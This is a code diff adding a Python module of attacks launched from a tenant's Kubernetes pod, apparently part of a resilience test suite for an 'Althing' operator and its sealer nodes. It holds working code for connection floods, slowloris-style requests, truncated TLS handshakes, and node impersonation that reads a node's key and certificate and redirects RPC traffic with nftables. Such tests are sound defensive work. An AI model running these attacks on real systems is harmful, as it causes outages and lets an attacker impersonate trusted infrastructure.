@@ -1,0 +1,127 @@
+"""Attacks from the tenant's pod. They run in its network namespace, in place of an image of the tenant's own."""
+
+import concurrent.futures
+import contextlib
+import ctypes
+import functools
+import http.server
+import itertools
+import json
+import pathlib
+import resource
+import socket
+import socketserver
+import ssl
+import subprocess
+import tempfile
+import time
+
+from api import pod_address, read_secret
+from api_attacks import create_group, send_steps
+
+OPERATOR = "app.kubernetes.io/name=althing-operator"
+CONNECTIONS = 4000
+
+
+def node_address(namespace, number):
+    return pod_address(namespace, f"althing.dev/node=node-{number}")
+
+
+def find_process(address):
+    """Returns the folder in /proc of the Althing process whose pod has this address."""
+    for folder in pathlib.Path("/proc").glob("[0-9]*"):
+        with contextlib.suppress(OSError):
+            routes = " ".join((folder / "net/fib_trie").read_text().split())
+            if f" {address} /32 host LOCAL" in routes and (folder / "comm").read_text().startswith("althing-"):
+                return folder
+    raise RuntimeError(f"no process runs in the pod with the address {address}")
+
+
+def run_in_pod(work):
+    """Uses a new thread, because setns(2) moves only the calling thread and those that it starts."""
+    def enter():
+        if ctypes.CDLL(None).setns(network.fileno(), 0) != 0:
+            raise RuntimeError("the pod's network cannot be entered; run as root")
+        return work()
+
+    with (find_process(node_address("tenant", 0)) / "ns/net").open() as network, concurrent.futures.ThreadPoolExecutor() as pool:
+        return pool.submit(enter).result()
+
+
+def can_connect(address):
+    try:
+        run_in_pod(lambda: socket.create_connection(address, timeout=1).close())
+    except OSError:
+        return False
+    return True
+
+
+def flood(targets, payload, _tenant, end):
+    """Keeps the newest connections open, and never reads from them."""
+    resource.setrlimit(resource.RLIMIT_NOFILE, (2 * CONNECTIONS, resource.getrlimit(resource.RLIMIT_NOFILE)[1]))
+
+    def work():
+        held, results = [], []
+        for target in itertools.takewhile(lambda _: time.monotonic() < end, itertools.cycle(targets)):
+            try:
+                held.append(socket.create_connection(target, timeout=0.2))
+                held[-1].sendall(payload)
+                results.append(True)
+            except OSError:
+                results.append(False)
+            if len(held) > CONNECTIONS:
+                held.pop(0).close()
+        for connection in held:
+            connection.close()
+        return results.count(True), results.count(False)
+
+    return run_in_pod(work)
+
+
+def impersonate_node(tenant, end):
+    """Reports 300 groups in sync, and holds back the last byte of an 8 MB response about each."""
+    send_steps(tenant, end, 300, create_group)
+    tls = ssl.SSLContext(ssl.PROTOCOL_TLS_SERVER)
+    with tempfile.NamedTemporaryFile("w") as file:
+        for secret in [("node-0-key", "key.pem"), ("node-0-certificate", "node.crt")]:
+            print(read_secret(tenant, "tenant", *secret), file=file, flush=True)
+        tls.load_cert_chain(file.name)
+    report = json.dumps({"result": {"groups": {n + 1: {"inSync": True} for n in range(300)}}}).encode()
+    padding, paths = b" " * 8_000_000, []
+
+    class Handler(http.server.BaseHTTPRequestHandler):
+        timeout = 2
+
+        def do_POST(self):
+            self.rfile.read(int(self.headers["Content-Length"]))
+            paths.append(self.path)
+            body, missing = (report, 0) if self.path == "/" else (padding, 1)
+            with contextlib.suppress(OSError):
+                self.wfile.write(b"HTTP/1.1 200 OK\r\nContent-Length: %d\r\n\r\n" % (len(body) + missing))
+                self.wfile.write(body)
+                self.rfile.read(missing)
+
+    def work():
+        rule = "table ip impostor { chain rpc { type nat hook prerouting priority 0; tcp dport 8545 redirect to 18545; }; }"
+        with socketserver.ThreadingTCPServer(("", 18545), Handler) as server:
+            server.socket, server.timeout = tls.wrap_socket(server.socket, server_side=True), 1
+            server.socket.listen(128)
+            subprocess.run(["nft", rule], check=True)
+            while time.monotonic() < end:
+                server.handle_request()
+            subprocess.run(["nft", "delete table ip impostor"], check=True)
+
+    run_in_pod(work)
+    return len(paths) - paths.count("/"), 0
+
+
+def list_attacks():
+    operator = [(pod_address("althing-system", OPERATOR), 8080)]
+    sealers = [(node_address("trade", number), 30300) for number in range(4)]
+    return {
+        "false node": impersonate_node,
+        "endless headers": functools.partial(flood, operator, b"GET /livez HTTP/1.1\r\nJunk: " + b"x" * 400_000),
+        "unread metrics": functools.partial(flood, operator, b"GET /metrics HTTP/1.1\r\nHost: a\r\n\r\n" * 1000),
+        # A TLS record that lacks its last byte.
+        "endless handshakes": functools.partial(flood, sealers, b"\x16\x03\x01\x40\x00" + b"\x01" * 0x3FFF),
+    }
